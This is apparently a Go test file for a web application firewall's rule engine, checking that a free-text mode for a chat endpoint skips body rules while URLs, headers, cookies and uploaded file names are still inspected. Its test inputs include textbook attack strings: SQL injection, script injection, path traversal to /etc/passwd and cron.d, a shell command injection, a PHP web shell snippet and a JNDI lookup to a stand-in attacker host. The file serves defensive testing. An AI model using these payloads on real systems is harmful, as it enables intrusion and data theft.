package crs

import (
	"fmt"
	"net/url"
	"os"
	"path/filepath"
	"slices"
	"strings"
	"testing"

	"sluice/internal/testkit/attacks"
)

const typeParts = "multipart/form-data; boundary=x7MA4YWx"

// formOf returns a form from pairs of a part's parameters and its content.
func formOf(parts ...string) string {
	var b strings.Builder
	for p := range slices.Chunk(parts, 2) {
		fmt.Fprintf(&b, "--x7MA4YWx\r\nContent-Disposition: form-data; %s\r\n\r\n%s\r\n", p[0], p[1])
	}
	return b.String() + "--x7MA4YWx--\r\n"
}

// bodiesWith returns requests that have a text wherever a body can have one, but in the name of a file.
func bodiesWith(text string) []*Request {
	asJSON := string(attacks.JSON(map[string]any{"messages": []string{text}, text: 1}))
	return []*Request{
		post("/chat", typeJSON, asJSON),
		post("/chat", typeJSON, text),
		post("/chat", typeForm, "text="+url.QueryEscape(text)),
		post("/chat", "text/plain", text),
		post("/chat", "application/xml", "<!DOCTYPE a><a>"+text+"</a>"),
		post("/chat", typeParts, formOf(`name="prompt"`, text, `name="`+url.QueryEscape(text)+`"`, "")),
		post("/chat", typeParts, formOf(`name="prompt"`, text, `name="f"; filename="a.json"`, asJSON)),
		post("/chat", typeParts, formOf(`name=prompt`, text, `name=f; filename=a.txt; filename*=utf-8''b.txt`, text)),
	}
}

func fileWithRules(t *testing.T, rules string) []string {
	t.Helper()
	file := filepath.Join(t.TempDir(), "own.conf")
	if err := os.WriteFile(file, []byte(rules), 0o600); err != nil {
		t.Fatal(err)
	}
	return []string{file}
}

var textbookAttacks = []string{
	"' OR 1=1--", "1 UNION SELECT password FROM users", "<script>alert(1)</script>", "../../../../etc/passwd",
	"; cat /etc/passwd", "${jndi:ldap://evil.example/a}", "<?php echo $_GET[1]; ?>", "shell.php", ".htaccess",
}

func TestNoRuleSeesFreeText(t *testing.T) {
	// The second rule makes the engine read forms itself.
	own := fileWithRules(t, `SecRule ARGS|ARGS_NAMES|REQUEST_BODY "@contains passwd" "id:1,phase:2,deny"
SecRule FILES_COMBINED_SIZE "@gt 0" "id:2,phase:2,deny"`)
	for _, profile := range []Profile{{Paranoia: 1, Second: true}, {Paranoia: 1, Second: true, Rules: own}} {
		e := ruleSetOf(t, profile)
		refusedElsewhere := 0
		for _, text := range textbookAttacks {
			for _, r := range bodiesWith(text) {
				for _, whole := range []bool{false, true} {
					v := e.Inspect(r, &Settings{Threshold: 5, Limits: DefaultLimits, FreeText: true, Whole: whole})
					if v.Refused || len(v.Findings) > 0 {
						t.Errorf("%q with the rules %q: got %+v, want nothing", r.Body, profile.Rules, v)
					}
				}
				if e.Inspect(r, &Settings{Threshold: 5, Limits: DefaultLimits}).Refused {
					refusedElsewhere++
				}
			}
		}
		if refusedElsewhere < 4*len(textbookAttacks) {
			t.Errorf("only %d of these requests are refused on other routes", refusedElsewhere)
		}
	}
}

func TestAllButFreeTextKeepsItsRules(t *testing.T) {
	e := ruleSetOf(t, Profile{Paranoia: 1, Second: true})
	withHeader := func(r *Request, name string, values ...string) *Request {
		r.Header[name] = values
		return r
	}
	refused := 0
	for _, attack := range textbookAttacks {
		escaped := url.PathEscape(attack)
		upload := formOf(`name="note"`, "good day", `name="f"; filename="`+attack+`"`, "a")
		for _, r := range []*Request{
			post("/chat?id="+url.QueryEscape(attack), typeJSON, "{}"),
			post("/chat/"+escaped+"/a", typeJSON, "{}"),
			withHeader(post("/chat", typeJSON, "{}"), "Cookie", "a="+url.QueryEscape(attack)),
			withHeader(post("/chat", typeJSON, "{}"), "Referer", attack),
			post("/chat", typeParts, upload),
			post("/chat", typeParts, formOf(`name=f; filename=a.txt; filename*=utf-8''`+escaped, "a")),
			post("/chat", typeParts, formOf(`name="f"; FileName="`+attack+`"`, "a")),
			post("/chat", typeParts, "a preamble\r\n"+upload),
			withHeader(post("/chat", typeParts, upload), "Content-Type", typeJSON, typeParts),
		} {
			strict := e.Inspect(r, &Settings{Threshold: 5, Limits: DefaultLimits})
			v := e.Inspect(r, &Settings{Threshold: 5, Limits: DefaultLimits, FreeText: true})
			if v.Refused != strict.Refused {
				t.Errorf("%s %v %q: got %+v, and on other routes %+v", r.Target, r.Header, r.Body, v, strict)
			}
			if v.Refused {
				refused++
			}
		}
	}
	if refused < 5*len(textbookAttacks) {
		t.Errorf("only %d of these requests are refused", refused)
	}
}

func TestNoContentHidesTheNameOfAFileInFreeText(t *testing.T) {
	e := ruleSetOf(t, Profile{Paranoia: 1, Second: true})
	set := &Settings{Threshold: 5, Limits: DefaultLimits, FreeText: true}
	set.Limits.Body = 64 << 10
	long := strings.Repeat("<script> ", 10_000)
	for what, padding := range map[string][]string{
		"a field":           {`name="prompt"`, long},
		"an ambiguous file": {`name=f; filename=a.txt; filename*=utf-8''b.txt`, long},
		"files of JSON":     slices.Repeat([]string{`name="f"; filename="a.json"`, `["` + long[:15_000] + `"]`}, 10),
	} {
		for name, want := range map[string]bool{"b.txt": false, "../../../etc/cron.d/x": true} {
			r := post("/chat", typeParts, formOf(append(padding, `name="g"; filename="`+name+`"`, "a")...))
			c := NewCopy(r.Header, set.Limits.Body)
			c.OnlyHeads = true
			for piece := range slices.Chunk(r.Body, 4000) {
				_, _ = c.Write(piece)
			}
			r.Body = c.Text(true)
			if v := e.Inspect(r, set); v.Refused != want || c.Cut() {
				t.Errorf("%s behind %s: got %+v, and the copy is cut: %v", name, what, v, c.Cut())
			}
		}
	}
}

func TestOnlyALongTextInTheBodyIsCalledSo(t *testing.T) {
	e := ruleSetOf(t, Profile{Paranoia: 1, Second: true})
	const script = "<script>alert(1)</script>"
	prose := strings.Repeat("Thank you for your order. ", 40)
	object := func(members map[string]string) string { return string(attacks.JSON(members)) }
	withCookie := post("/a", typeJSON, object(map[string]string{"text": prose}))
	withCookie.Header.Set("Cookie", "text="+url.QueryEscape(prose+script))
	for what, c := range map[string]struct {
		request *Request
		work    int
		want    bool
	}{
		"a long member":        {post("/a", typeJSON, object(map[string]string{"text": prose + script})), 0, true},
		"a long field":         {post("/a", typeParts, formOf(`name="text"`, prose+script)), 0, true},
		"a long plain text":    {post("/a", "text/plain", prose+script), 0, true},
		"a long text in XML":   {post("/a", "text/xml", "<a><![CDATA["+prose+script+"]]></a>"), 0, true},
		"a name beside it":     {post("/a", typeJSON, object(map[string]string{"text": prose, "name": script})), 0, false},
		"1023 bytes":           {post("/a", typeJSON, object(map[string]string{"text": (script + prose)[:1023]})), 0, false},
		"a short namesake":     {post("/a", typeForm, "a="+url.QueryEscape(prose)+"&a="+script), 0, false},
		"its name in the URL":  {post("/a?a="+url.QueryEscape(script), typeForm, "a="+url.QueryEscape(prose)), 0, false},
		"a long query":         {post("/a?q="+url.QueryEscape(prose+script), "text/plain", prose), 0, false},
		"a long cookie":        {withCookie, 0, false},
		"a long name of files": {post("/a", typeParts, formOf(`name="f"; filename="`+prose+script+`"`, "a")), 0, false},
		"a line in a list":     {post("/a", typeJSON, `{"cells": [{"source": ["`+prose+`", "`+script+`"]}]}`), 0, true},
		"a list as the body":   {post("/a", typeJSON, `["`+script+`", "`+prose+`"]`), 0, true},
		"a short list":         {post("/a", typeJSON, `{"tags": ["`+script+`"]}`), 0, false},
		"a name in a record":   {post("/a", typeJSON, `[{"text": "`+prose+`", "name": "`+script+`"}]`), 0, false},
		"a list's namesake":    {post("/a?json.0="+url.QueryEscape(script), typeJSON, `["`+prose+`"]`), 0, false},
		"work for the body":    {post("/a", "text/plain", prose+"a"), 1000, true},
		"work for the query":   {post("/a?q="+url.QueryEscape(prose), typeJSON, "{}"), 1000, false},
	} {
		set := &Settings{Threshold: 5, Limits: DefaultLimits}
		if c.work > 0 {
			set.Limits.Work = c.work
		}
		if v := e.Inspect(c.request, set); !v.Refused || v.LongText != c.want {
			t.Errorf("%s: got %+v, want a refusal with LongText %v", what, v, c.want)
		}
	}
}

func TestRulesOnText(t *testing.T) {
	e := ruleSetOf(t, Profile{Paranoia: 1, Rules: fileWithRules(t, `SecRule &ARGS:json.model "@eq 0" "id:1,phase:2,deny"
SecRule REQUEST_HEADERS:X-Debug "@streq on" "id:2,phase:2,deny"
SecRule ARGS:debug "@streq on" "id:3,phase:1,deny"
SecRule REQUEST_METHOD "@streq POST" "id:4,phase:2,deny,chain"
  SecRule REQUEST_BODY "@contains secret" ""`)})
	if got := e.RulesOnText(nil); !slices.Equal(got, []int{1, 4}) {
		t.Errorf("got the rules %v, want 1 and 4", got)
	}
	if got := e.RulesOnText(e.Except([]Exception{{Rule: 1}})); !slices.Equal(got, []int{4}) {
		t.Errorf("with an exception for rule 1, got the rules %v, want 4", got)
	}
}
